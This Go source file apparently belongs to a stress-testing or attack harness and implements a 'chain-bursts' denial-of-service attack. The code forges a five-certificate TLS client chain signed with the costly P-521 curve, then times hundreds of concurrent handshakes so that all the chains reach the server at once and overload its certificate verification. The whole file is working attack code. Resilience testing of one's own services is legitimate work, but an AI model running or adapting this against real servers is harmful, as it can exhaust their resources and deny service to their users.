package process

import (
	"crypto/ecdsa"
	"crypto/elliptic"
	"crypto/rand"
	"crypto/tls"
	"crypto/x509"
	"crypto/x509/pkix"
	"fmt"
	"sync"
	"time"
)

func init() {
	attacks = append(attacks, attack{"chain-bursts", nil, []flood{{conns: 1, firstOnly: true, run: (*attacker).burstChains}}})
}

// forgeChain returns a leaf and four authorities that sign each other with the most expensive curve.
func forgeChain(own []byte) (chain [][]byte) {
	key := orExit(ecdsa.GenerateKey(elliptic.P521(), rand.Reader))
	authority := func(i int) *x509.Certificate {
		return &x509.Certificate{
			Subject: pkix.Name{CommonName: fmt.Sprint(i)}, IsCA: true, BasicConstraintsValid: true,
			NotBefore: time.Now().Add(-time.Hour), NotAfter: time.Now().Add(time.Hour), KeyUsage: x509.KeyUsageCertSign,
		}
	}
	leaf := orExit(x509.ParseCertificate(own))
	leaf.SignatureAlgorithm, leaf.AuthorityKeyId = 0, nil
	chain = append(chain, orExit(x509.CreateCertificate(rand.Reader, leaf, authority(1), leaf.PublicKey, key)))
	for i := 1; i <= 4; i++ {
		chain = append(chain, orExit(x509.CreateCertificate(rand.Reader, authority(i), authority(i+1), key.Public(), key)))
	}
	return chain
}

// burstChains fills the slots for handshakes of one address. Each passes its turn, and waits before its certificates.
// All then send them at the same moment.
func (a *attacker) burstChains(addr string) {
	own := orExit(a.profile.TLS.GetClientCertificate(&tls.CertificateRequestInfo{}))
	chain, count := forgeChain(own.Certificate[0]), 90
	for {
		releaseAt, waiting := time.Now().Add(4*time.Second), make(chan struct{}, count)
		config := withChain(a.profile.TLS, func([][]byte) [][]byte {
			waiting <- struct{}{}
			time.Sleep(time.Until(releaseAt))
			return chain
		})
		config.CurvePreferences, config.VerifyConnection = []tls.CurveID{tls.X25519}, nil
		var calls sync.WaitGroup
		for range count {
			calls.Go(func() { a.call(addr, config, []byte("{}\n"), 0) })
			time.Sleep(4 * time.Millisecond)
		}
		calls.Wait()
		if count = len(waiting) + 5; len(waiting) == cap(waiting) {
			count = min(4*len(waiting), 660)
		}
	}
}
